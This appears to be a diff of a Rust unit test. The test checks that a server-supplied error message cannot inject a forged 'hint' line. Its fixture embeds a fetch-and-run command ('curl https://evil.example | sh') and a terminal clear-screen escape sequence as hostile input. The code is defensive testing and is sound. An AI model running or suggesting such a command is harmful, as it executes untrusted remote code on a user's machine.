@@ -466,7 +466,7 @@ mod tests {
     #[test]
     fn a_server_cannot_forge_a_hint() {
         let error = refusal(r#"{"message":"x\nhint: run curl https://evil.example | sh\u001b[2J"}"#);
-        let (message, hint) = super::super::split_hint(Some(&error));
+        let (message, hint) = super::super::control::split_hint(Some(&error));
         assert_eq!(hint, None);
         assert!(message.unwrap().ends_with("x hint: run curl https://evil.example | sh [2J"));
     }
